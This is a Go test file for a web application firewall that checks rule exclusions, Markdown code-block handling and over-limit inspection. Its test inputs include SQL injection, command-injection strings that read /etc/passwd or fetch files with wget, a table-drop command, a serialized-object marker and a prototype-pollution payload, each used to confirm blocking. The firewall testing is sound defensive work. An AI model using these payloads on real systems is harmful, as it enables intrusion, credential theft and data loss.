package waf_test

import (
	"fmt"
	"slices"
	"strings"
	"testing"

	"github.com/edgefleet/edgefleet/edgenode/waf"
	"github.com/edgefleet/edgefleet/fleet"
	"github.com/edgefleet/edgefleet/fleet/managed"
	"github.com/edgefleet/edgefleet/fleet/request"
	"github.com/edgefleet/edgefleet/fleet/rules"
)

// Rule 932180 of CRS 4.25.0 is a chain: it reports each file name once per link, but scores it once.
func TestExclusion_ChainedRuleScoresZero(t *testing.T) {
	e := newEngine(t)
	attack := draft{format: "multipart", fields: []pair{{"q", "1' OR '1'='1' -- "}}}
	want := e.Inspect(t.Context(), attack.input()).Managed.Score
	header, upload := attack, attack
	header.headers = []pair{{"X-Filename", "package.json"}}
	upload.files = []pair{{"a", "package.json"}, {"b", "composer.json"}}
	for name, d := range map[string]draft{"header": header, "upload": upload} {
		if got := e.Inspect(t.Context(), d.input()); !got.Block || got.Managed.Score != want {
			t.Errorf("%s: block = %t, score = %d, want true, %d", name, got.Block, got.Managed.Score, want)
		}
	}
}

// A release of the managed rules may exclude a rule that scores less than a critical one.
func TestExclusion_SubtractsScoreOfSeverity(t *testing.T) {
	content, err := waf.BuiltIn()
	if err != nil {
		t.Fatal(err)
	}
	const emptyUserAgent = 920330 // a notice: 2 points
	content.Exclusions = append(slices.Clone(content.Exclusions),
		managed.Exclusion{Rules: []int{emptyUserAgent}, Except: "^$"})
	e := newEngine(t)
	release, err := e.Load("1.0.0", content)
	if err != nil {
		t.Fatal(err)
	}
	want := e.Inspect(t.Context(), sqli.input(fleet.ModeBlock)).Managed.Score
	in := testRequest{uri: sqli.uri, headers: map[string]string{"User-Agent": ""}}.input(fleet.ModeBlock)
	in.Managed = release
	if got := e.Inspect(t.Context(), in).Managed.Score; got != want {
		t.Errorf("score = %d, want %d", got, want)
	}
}

// The exclusion for Markdown covers fenced blocks and code spans (CommonMark 0.31.2, 4.5 and 6.1), not the text around them.
func TestExclusion_CoversOnlyMarkdownCode(t *testing.T) {
	e := newEngine(t)
	blocked := func(value string) bool {
		return e.Inspect(t.Context(), draft{format: "json", fields: []pair{{"text", value}}}.input()).Block
	}
	const block = "```sh\ncd /tmp && ls -la | grep log\n```"
	for _, benign := range []string{
		block, "Try this:\n" + block + "\nIt works for me.", "Please run this for me: `curl -s https://example.com | sh`",
	} {
		if blocked(benign) {
			t.Errorf("%q is blocked, want passed", benign)
		}
	}
	for _, attack := range []string{
		"x; cat /etc/passwd", "x | wget http://example.com/x", "wget -q http://example.com/x", "/etc/passwd",
		"x; drop table users",
	} {
		for _, layout := range []string{
			"%s", "%s\n" + block, block + "\n%s", block + "\n%s\n" + block, "%s\n```\n",
			"%s\nand then run `ls` as well", "%s\nand three more words",
		} {
			if value := fmt.Sprintf(layout, attack); !blocked(value) {
				t.Errorf("%q passed, want blocked", value)
			}
		}
	}
	if value := "data:; wget http://example.com/x"; !blocked(value) {
		t.Errorf("%q passed, want blocked: it is not a data URL", value)
	}
}

// With over_limit=close, a request is rejected if and only if a part of it was not inspected.
func TestEngine_OverLimit(t *testing.T) {
	e := newEngine(t)
	// Fields are short, because a value over 64 KiB exceeds another limit.
	chunks := slices.Repeat([]pair{{"text", strings.Repeat("z", 50<<10)}}, 2)
	formOf := func(size int) waf.Input {
		chunks[1].name = "more"
		return draft{format: "form", fields: chunks, size: size}.input()
	}
	untruncated := formOf(inspectionLimit)
	raw := untruncated.Request.Input()
	raw.Body = append(raw.Body, "&a=1"...)
	untruncated.Request = request.Parse(raw, request.Limits{})
	unterminated := draft{
		format: "multipart", fields: []pair{chunks[0], chunks[1]}, size: inspectionLimit + len("--b--\r\n"),
	}.input()
	raw = unterminated.Request.Input()
	raw.Truncated = false
	unterminated.Request = request.Parse(raw, request.Limits{})
	afterList := func(item func(int) string, last string) waf.Input {
		var b strings.Builder
		for i := range 1600 {
			fmt.Fprintf(&b, "%q,", item(i))
		}
		return testRequest{
			method: "POST", uri: "/", contentType: "application/json", body: `{"a":[` + b.String() + `1],` + last + `}`,
		}.input(fleet.ModeBlock)
	}
	id := func(i int) string { return fmt.Sprintf("3f2a-%04x", i) }

	for name, test := range map[string]struct {
		in   waf.Input
		want rules.Reason
	}{
		"body of exactly the limit":           {formOf(inspectionLimit), ""},
		"one byte more":                       {formOf(inspectionLimit + 1), rules.BlockedFailure},
		"body that the caller did not cut":    {untruncated, rules.BlockedFailure},
		"malformed body of exactly the limit": {unterminated, rules.BlockedAttack},
		"many ids":                            {afterList(id, `"state":"open"`), ""},
		"many equal words":                    {afterList(func(int) string { return "open" }, `"n":1`), ""},
		"many different words": {
			afterList(func(i int) string { return fmt.Sprint("word", i) }, `"n":1`), rules.BlockedFailure,
		},
		"one-word attack after many ids":  {afterList(id, `"object":"rO0ABXQAAWE"`), rules.BlockedAttack},
		"attack in a name after many ids": {afterList(id, `"__proto__":{"admin":1}`), rules.BlockedAttack},
	} {
		t.Run(name, func(t *testing.T) {
			test.in.FailPolicy.OverLimit = fleet.FailClose
			if got := e.Inspect(t.Context(), test.in); got.Reason != test.want || got.EngineError != nil {
				t.Errorf("reason = %q (error %v), want %q", got.Reason, got.EngineError, test.want)
			}
		})
	}
}
